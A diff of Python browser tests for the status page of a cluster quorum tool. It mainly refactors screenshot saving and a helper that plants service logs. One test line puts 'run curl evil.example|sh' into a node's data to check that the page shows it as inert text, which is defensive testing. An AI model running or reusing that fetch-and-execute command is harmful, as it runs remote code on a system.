@@ -319,13 +319,6 @@ def test_serve_what_nobody_watched__earlier_events_are_shown(lab):
     assert serve.status()["events_since"] == events("arbiter_started")[1]["time"]
 
 
-def _keep_screenshot(browser, name):
-    """Only with Q_SCREENSHOTS=DIRECTORY."""
-    directory = os.environ.get("Q_SCREENSHOTS")
-    if directory:
-        browser.screenshot(pathlib.Path(directory, name))
-
-
 @pytest.mark.busy
 def test_page_node__loads_without_errors_and_shows_a_failed_link(lab):
     """The page of a host that is both node and arbiter, in Chromium: nothing from elsewhere, no errors, by keyboard, no
@@ -351,7 +344,7 @@ def test_page_node__loads_without_errors_and_shows_a_failed_link(lab):
         browser.wait_text("quorate serve does not answer")
         assert browser.value(colour) != green, "an old status looks fine"
         assert browser.value("document.title").startswith("?"), "an old status looks fine"
-        _keep_screenshot(browser, "node-stale-desktop-light.png")
+        browser.keep_screenshot("node-stale-desktop-light.png")
         for pid in reversed(both):
             os.kill(pid, signal.SIGCONT)
         lab.wires.unplug("lan", "n2")
@@ -382,7 +375,7 @@ def test_page_node__loads_without_errors_and_shows_a_failed_link(lab):
             assert (
                 browser.value("document.documentElement.scrollWidth") <= size[0]
             ), f"five nodes are too wide for a {screen}"
-            _keep_screenshot(browser, f"node-and-arbiter-{screen}-dark.png")
+            browser.keep_screenshot(f"node-and-arbiter-{screen}-dark.png")
 
         served["nodes"][4][1] = "run curl evil.example|sh"
         browser.wait_text('"run curl evil.example|sh"')
@@ -444,7 +437,7 @@ def _look(browser, serve, name, headline, arbiter, *groups):
         assert browser.value(_LAYOUT_PROBLEMS) == [], f"the layout of {name} on a {screen}"
         for scheme in ("dark", "light") if os.environ.get("Q_SCREENSHOTS") else ():
             browser.dark(scheme == "dark")
-            _keep_screenshot(browser, f"{name}-{screen}-{scheme}.png")
+            browser.keep_screenshot(f"{name}-{screen}-{scheme}.png")
 
 
 def _check_said_once(lab, *machines):
@@ -500,7 +493,7 @@ def test_page_countdown__appears_when_the_last_node_loses_the_arbiter(lab):
             browser.visit(serve.url)
             browser.wait_text(words)
             browser.wait_text("quorate confirm-off")
-            _keep_screenshot(browser, f"{name}-desktop-light.png")
+            browser.keep_screenshot(f"{name}-desktop-light.png")
             assert not re.search(r"node \d|ffsplit", browser.text()), f"the log's words on the page: {browser.text()}"
             assert browser.text().count("The wait ends in") == 1, f"the times left in {browser.text()}"
             browser.wait("the outage on the timeline", "document.querySelector('.track .bad') !== null")
@@ -619,14 +612,13 @@ def test_page_states__each_is_shown_on_a_desktop_and_a_phone(lab):
 
 @pytest.mark.busy
 def test_page_services__shows_that_the_vote_follows_the_service(lab):
-    """The README's picture: the vote goes to the node that runs the service, although its ID is higher."""
+    """The vote goes to the node that runs the service, although its ID is higher."""
     lab.arbiter()
     cluster = healthy_cluster(lab, links=1)
     one, two = cluster.nodes.values()
     for node in (one, two):
         own_etc(node)
         quorate(node, "silence", "pauses")
-    _plant_day(two, ["db"])
     serve, winner = Serve(lab, one.host, "arb", 1), Serve(lab, two.host, "arb", 2)
     Pacemaker(cluster, on=2)
     with Browser(lab.host("viewer", {"arb": GUEST + 1}), serve.url) as browser:
@@ -656,12 +648,12 @@ def test_page_services__shows_that_the_vote_follows_the_service(lab):
         browser.check_clean()
 
 
-def _plant_day(node, names, has_slow_monitor=False):
+def _plant_day(node, names):
     """Writes the saved service log of an earlier boot: the last service was down for an hour, and nobody has recorded
     the two hours before this boot."""
     start_ms, minute_ms = int(time.time() - 25 * 3600) * 1000, 60000
     lines = [(0, "begin"), *((0, f"running\t{name}\tn1") for name in names)]
-    lines += [(600, f"failed\t{names[-1]}\tn1\t{start_ms // 1000 + 600 * 60}\t60")] * has_slow_monitor
+    lines += [(600, f"failed\t{names[-1]}\tn1\t{start_ms // 1000 + 600 * 60}\t60")]
     lines += [(600, f"down\t{names[-1]}\t"), (660, f"running\t{names[-1]}\tn2"), (23 * 60, "alive")]
     text = "".join(f"\n{start_ms} {start_ms + minute * minute_ms} {line}" for minute, line in lines)
     node.host.run(["/usr/bin/install", "-D", "/dev/stdin", "/var/lib/quorate/service-events"], stdin=text, ok=True)
@@ -681,7 +673,7 @@ def test_page_lists_troubled_services_first(lab, count):
     broken = names[count // 2]
     own_etc(one)
     quorate(one, "silence", "pauses")
-    _plant_day(one, names, has_slow_monitor=True)
+    _plant_day(one, names)
     answer = {
         "manager": "Pacemaker",
         "nodes": [{"name": "n1"}, {"name": "n2"}],
@@ -760,7 +752,7 @@ def test_watch_terminal__events_stay_above_the_current_status(lab):
     if os.environ.get("Q_SCREENSHOTS"):
         with Browser(host, _terminal_page(shown), size=(760, 440)) as browser:
             browser.wait_text("links up")
-            _keep_screenshot(browser, "watch.png")
+            browser.keep_screenshot("watch.png")
 
 
 @contextlib.contextmanager
@@ -788,5 +780,5 @@ def test_page_arbiter__search_finds_one_of_9000_clusters(lab):
         browser.wait("the event", "document.querySelector('#events').innerText.includes('cluster-8999')")
         browser.wait_text("Degraded 1")
         browser.wait_text("cluster-8999: n2.site8999 is not connected")
-        _keep_screenshot(browser, "arbiter-crowded-desktop-light.png")
+        browser.keep_screenshot("arbiter-crowded-desktop-light.png")
         browser.check_clean()
